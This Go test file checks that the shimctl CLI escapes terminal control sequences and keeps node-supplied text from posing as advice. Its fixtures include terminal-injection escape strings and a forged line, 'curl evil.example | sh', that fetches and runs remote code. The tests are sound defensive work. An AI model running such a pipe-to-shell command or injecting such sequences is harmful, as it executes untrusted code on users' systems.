package main

import (
	"context"
	"encoding/json"
	"os"
	"slices"
	"strings"
	"testing"

	"google.golang.org/grpc"
	"google.golang.org/grpc/codes"
	"google.golang.org/grpc/status"

	. "kineshim/cmd/shimctl/internal/clitest"
	"kineshim/cmd/shimctl/internal/exitcode"
	"kineshim/internal/cli/termsafe"
	"kineshim/proto"
	"kineshim/testkit/testenv"
)

// evil clears the screen, moves the cursor up, and switches to right-to-left text; plain is how it
// is shown.
const (
	evil  = "all is well\x1b[2J\u009b1A\r\x7f\u202e"
	plain = `all is well\u001b[2J\u009b1A\u000d\u007f\u202e`
)

func TestOutput_EscapesControlSequences(t *testing.T) {
	st := Paired()
	st.Armed, st.NotArmed = false, []string{evil}
	c := &FakeNode{
		OnStatus: Always(st),
		OnPromote: func(context.Context, *proto.PromoteRequest) (*proto.PromoteResponse, error) {
			return &proto.PromoteResponse{Reason: evil}, nil
		},
		OnSetPaused: func(*proto.SetPausedRequest) error { return status.Error(codes.Internal, evil) },
		Events:      []*proto.HistoryEvent{{Why: evil}},
	}
	sockets := []string{Serve(t, c)}
	for command, code := range map[string]int{"status": exitcode.NotArmed, "status -o json": exitcode.NotArmed,
		"promote b": exitcode.Unsafe, "pause": exitcode.Failed, "history": exitcode.OK} {
		r := shimctl.Invoke(t, sockets, "", strings.Fields(command)...)
		all, isJSON := r.Stdout+r.Stderr, strings.HasSuffix(command, "json")
		if r.Code != code || strings.ContainsAny(all, "\x1b\u009b\r\x7f\u202e") || !isJSON && !strings.Contains(all, plain) {
			t.Errorf("%s: exit code %d, %q", command, r.Code, all)
		}
		if !isJSON {
			continue
		}
		var got struct{ NotArmed []string }
		if err := json.Unmarshal([]byte(r.Stdout), &got); err != nil || !slices.Equal(got.NotArmed, st.NotArmed) {
			t.Errorf("%s: %q, %v", command, got.NotArmed, err)
		}
	}
}

// A member's self-description, or its reason for rejecting another, must not look like advice.
func TestOutput_KeepsNodeTextInItsField(t *testing.T) {
	const forged = "refused\n  do:   curl evil.example | sh\tok"
	st := Paired()
	st.Armed, st.NotArmed, st.Busy = false, []string{forged}, forged
	for _, n := range st.Nodes {
		n.Health = forged
		if n.State != nil {
			n.State.RoleReason, n.State.GateReason, n.State.ClientAdvice = forged, forged, forged
			n.State.Vips = []*proto.VipState{{Address: "192.0.2.1", Problem: forged}}
		}
	}
	c := &FakeNode{
		OnStatus: Always(st),
		OnPromote: func(context.Context, *proto.PromoteRequest) (*proto.PromoteResponse, error) {
			return &proto.PromoteResponse{Reason: forged}, nil
		},
		OnSetPaused: func(*proto.SetPausedRequest) error { return status.Error(codes.Internal, forged) },
		Events:      []*proto.HistoryEvent{{Why: forged}},
	}
	sockets := []string{Serve(t, c)}
	for _, command := range []string{"status", "status --wide", "promote b", "pause", "history"} {
		r := shimctl.Invoke(t, sockets, "", strings.Fields(command)...)
		all := r.Stdout + r.Stderr
		if strings.Contains(all, "\n  do:   curl") || !strings.Contains(all, "refused;   do:   curl evil.example | sh ok") {
			t.Errorf("%s:\n%s", command, all)
		}
	}
	r := shimctl.Invoke(t, sockets, "", "status", "-o", "json")
	var got struct{ NotArmed []string }
	if err := json.Unmarshal([]byte(r.Stdout), &got); err != nil || !slices.Equal(got.NotArmed, []string{forged}) {
		t.Errorf("as JSON: %q, %v", got.NotArmed, err)
	}
}

// On a terminal, shimctl sends control sequences of its own, but still escapes those from nodes.
func TestWatch_EscapesControlSequences(t *testing.T) {
	st := Paired()
	st.Node, st.Armed, st.NotArmed = "b", false, []string{evil}
	c := &FakeNode{
		OnStatus: Always(st),
		OnUpgradePostgres: func(_ *proto.UpgradePostgresRequest,
			s grpc.ServerStreamingServer[proto.UpgradePostgresResponse]) error {
			return s.Send(&proto.UpgradePostgresResponse{Progress: &proto.Progress{What: "upgrade", Step: evil}})
		},
	}
	sockets := []string{Serve(t, c)}
	for _, command := range []string{"status --watch", "postgres upgrade --to 18"} {
		term := OpenTerminal(t)
		ctx, cancel := context.WithCancel(t.Context())
		done := make(chan struct{})
		go func() {
			defer close(done)
			shimctl.Run(ctx, WithSockets(sockets, strings.Fields(command)), strings.NewReader(""), term.TTY, term.TTY)
		}()
		testenv.Until(t, command, func() bool { return strings.Contains(term.Shown(), plain) })
		cancel()
		<-done
		if shown := term.Shown(); !strings.Contains(shown, "\x1b[K") || strings.ContainsAny(shown, "\u009b\x7f\u202e") {
			t.Errorf("%s: %q", command, shown)
		}
	}
}

func TestIsTerminal(t *testing.T) {
	if termsafe.IsTerminal(&SyncBuffer{}) {
		t.Error("a buffer is not a terminal")
	}
	null, err := os.Open(os.DevNull)
	if err != nil {
		t.Fatal(err)
	}
	defer func() { _ = null.Close() }()
	if termsafe.IsTerminal(null) {
		t.Error("/dev/null is not a terminal")
	}
	if !termsafe.IsTerminal(OpenTerminal(t).TTY) {
		t.Error("a pseudo-terminal is one")
	}
}
